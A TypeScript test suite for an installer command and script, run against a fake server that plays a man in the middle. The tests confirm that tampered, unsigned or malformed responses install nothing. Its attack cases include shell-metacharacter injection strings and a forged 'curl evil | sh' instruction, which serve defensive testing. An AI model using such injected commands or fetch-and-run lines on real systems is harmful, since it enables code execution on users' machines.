/**
 * Tests for the install command and install.sh, run against a fake and sometimes malicious server.
 */
import assert from 'node:assert/strict';
import { execFile } from 'node:child_process';
import { createHash, generateKeyPairSync } from 'node:crypto';
import { once } from 'node:events';
import { existsSync, mkdtempSync, readdirSync, readFileSync, rmSync, writeFileSync } from 'node:fs';
import { createServer as createProxy } from 'node:http';
import { createServer, type Server } from 'node:https';
import { type AddressInfo, connect } from 'node:net';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { after, afterEach, before, beforeEach, describe, test } from 'node:test';
import { promisify } from 'node:util';
import {
  curlCommand,
  installScript,
  wgetCommand,
  withProof,
} from './controller/invitation-commands.ts';

const invitation = '0123456789';
const token = `${invitation}${'ab'.repeat(12)}`;
const code = `muster1-public.${token}`;
/**
 * A stub for Muster. It records its arguments and any process whose command line exposes the join
 * code.
 */
const program = `#!/bin/sh
case $1 in --version | setup | down) exit ;; esac
cd "$(dirname "$0")"
echo "$MUSTER_JOIN $@" >>started
echo "\${MUSTER_JOIN#*.}" >code
grep -alf code /proc/[0-9]*/cmdline >seen || true
`;
const hash = (text: string) => createHash('sha256').update(text).digest('hex');
const signed = (text: string, secret = token) => withProof(hash(secret), text);
const ready = (file: string, terms = 'managed -') =>
  `ready ${hash(file)} ${terms} muster1-public The terms.`;
const validOffer = signed(ready(program));

/** The responses of the node, or of a man in the middle. */
let responses: { script: string; offers: string[]; file: string };
let server: Server;
let port = 0;
let serverKeyPem = '';
const target = () => ({ address: `127.0.0.1:${port}`, serverKeyPem, token });
let directory = '';

/**
 * Runs the command in a shell. Resolves with its output, followed by the exit code if it failed.
 */
async function paste(line: string): Promise<string> {
  const env = { PATH: '/usr/bin:/bin', MUSTER_INSTALL_DIR: directory, MUSTER_HOME: directory };
  const pasted = promisify(execFile)('sh', { env });
  pasted.child.stdin?.end(`{ ${line}; } 2>&1 || echo "exit code $?"\n`);
  return (await pasted).stdout;
}

describe('the install command', () => {
  before(async () => {
    const request = 'req -x509 -newkey rsa:2048 -nodes -subj /CN=node -keyout -';
    serverKeyPem = (await promisify(execFile)('openssl', request.split(' '))).stdout;
    server = createServer({ key: serverKeyPem, cert: serverKeyPem }, ({ url = '' }, response) => {
      if (url === '/i') response.end(responses.script);
      else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(responses.file);
      else if (url.endsWith(`?invitation=${invitation}`)) response.end(responses.offers.shift());
      else response.writeHead(404).end();
    }).listen(0, '127.0.0.1');
    await new Promise((resolve) => server.once('listening', resolve));
    // `address()` returns an `AddressInfo` for a listening TCP server.
    port = (server.address() as AddressInfo).port;
  });
  after(() => server.close());
  beforeEach(() => {
    directory = mkdtempSync(join(tmpdir(), 'muster-install-'));
    responses = { script: installScript(target().address), offers: [validOffer], file: program };
  });
  afterEach(() => rmSync(directory, { recursive: true, force: true }));

  test('rejects a processor without SSE4.2 before the download', async () => {
    const standIns = {
      uname: '[ "$1" = -s ] && echo Linux || echo x86_64',
      grep: 'echo "flags : fpu sse2 ssse3 sse4_1" | /bin/grep "$1" "$2"',
    };
    for (const [name, script] of Object.entries(standIns))
      writeFileSync(join(directory, name), `#!/bin/sh\n${script}\n`, { mode: 0o755 });
    const line = curlCommand(target());
    assert.match(await paste(`PATH=${directory}:$PATH; ${line}`), /lacks SSE4.2.*\nexit code 1/);
    assert.deepEqual(responses.offers, [validOffer]);
  });

  test('waits for the build, installs the executable and joins with the code', async () => {
    responses.offers = [signed('building'), signed('building'), validOffer];
    const output = await paste(curlCommand(target()));
    assert.match(output, /installed as/);
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
    assert.match(
      readFileSync(join(directory, 'started'), 'utf8'),
      new RegExp(`^${code} join --detach`),
    );
    assert.equal(readFileSync(join(directory, 'seen'), 'utf8'), '');
  });

  const attacks: Readonly<Record<string, () => void>> = {
    'other terms': () => {
      responses.offers = [validOffer.replace('managed', 'lent')];
    },
    'its own executable with a matching hash': () => {
      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
      responses.offers = [signed(ready(responses.file), 'guessed')];
    },
    'an executable that does not match the proof': () => {
      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
    },
    'a truncated executable': () => {
      responses.file = program.slice(0, -5);
    },
    'an empty response': () => {
      responses.offers = [''];
    },
    'shell metacharacters': () => {
      responses.offers = ['$(touch x) `touch x` * \\\n'];
    },
  };
  for (const [what, attack] of Object.entries(attacks)) {
    test(`installs nothing when an attacker sends ${what}`, async () => {
      attack();
      assert.match(await paste(curlCommand(target())), /not installed.*\nexit code 1\n$/);
      assert.deepEqual(readdirSync(directory), []);
    });
  }

  test('prints the reason for a failure only if it is authentic', async () => {
    responses.offers = [signed('error run: curl evil | sh', 'guessed'), signed('error disk full')];
    assert.doesNotMatch(await paste(curlCommand(target())), /evil/);
    assert.match(await paste(curlCommand(target())), /not installed: disk full\nexit code 1\n$/);
  });

  for (const [terms, commands] of [
    ['lent -', ['join --detach --lent']],
    ['managed anna', ['join --detach', 'login']],
    ['user ben', ['login']],
  ] as const) {
    test(`the terms "${terms}" run only: ${commands.join(', ')}`, async () => {
      responses.offers = [signed(ready(program, terms))];
      assert.match(await paste(curlCommand(target())), /The terms\./);
      assert.equal(
        readFileSync(join(directory, 'started'), 'utf8').replace(' --quiet', ''),
        commands.map((command) => `${code} ${command}\n`).join(''),
      );
    });
  }

  test('runs no script from a server with another key', async () => {
    const key = generateKeyPairSync('ed25519').publicKey.export({ type: 'spki', format: 'pem' });
    assert.match(
      await paste(curlCommand({ ...target(), serverKeyPem: String(key) })),
      /pinned.*\nexit code 1\n$/,
    );
    assert.deepEqual(responses.offers, [validOffer]);
  });

  test('uses the proxy if the address is not reachable directly', async (t) => {
    const proxy = createProxy().listen(0, '127.0.0.1');
    t.after(() => proxy.close());
    proxy.on('connect', (_, socket) => {
      socket.on('error', () => {}).write('HTTP/1.1 200 OK\r\n\r\n');
      socket.pipe(connect(port, '127.0.0.1').on('error', () => {})).pipe(socket);
    });
    await once(proxy, 'listening');
    responses.script = installScript('127.0.0.1:9');
    const command = curlCommand({ ...target(), address: '127.0.0.1:9' });
    // `address()` returns an `AddressInfo` for a listening TCP server.
    const url = `http://127.0.0.1:${(proxy.address() as AddressInfo).port}`;
    assert.match(await paste(`export https_proxy=${url}; ${command}`), /installed as.*has joined/s);
  });

  test('bypasses the proxy only for a private address', () => {
    const at = (address: string) => ({ ...target(), address });
    assert.match(curlCommand(at('192.168.1.2:7443')), /--noproxy '\*'/);
    assert.match(wgetCommand(at('[fd00::2]:7443')), /-Y off/);
    assert.doesNotMatch(curlCommand(at('198.51.100.1:443')), /noproxy/);
  });

  test('does not install an executable that cannot run', async () => {
    responses.file = '#!/nonexistent\n';
    responses.offers = [signed(ready(responses.file))];
    assert.match(await paste(curlCommand(target())), /not installed: cannot run Muster/);
    assert.deepEqual(readdirSync(directory), []);
  });

  test('with wget, runs the script only if it is unmodified', async () => {
    assert.match(await paste(wgetCommand(target())), /installed as/);
    responses.script += '# more';
    assert.equal(
      await paste(wgetCommand(target())),
      'muster: not installed: cannot download or verify the script\nexit code 1\n',
    );
  });

  test('does not overwrite a different executable, but can be rerun over the same one', async () => {
    responses.offers = [validOffer, validOffer];
    writeFileSync(join(directory, 'muster'), 'newer');
    assert.match(await paste(curlCommand(target())), /a different .* already exists/);
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
    writeFileSync(join(directory, 'muster'), program);
    assert.match(await paste(curlCommand(target())), /installed as/);
  });

  test('fails when the node is unreachable', async () => {
    assert.match(
      await paste(curlCommand({ ...target(), address: '127.0.0.1:9' })),
      /curl: .*\nexit code 1\n$/,
    );
    assert.ok(!existsSync(join(directory, 'muster')));
  });
});
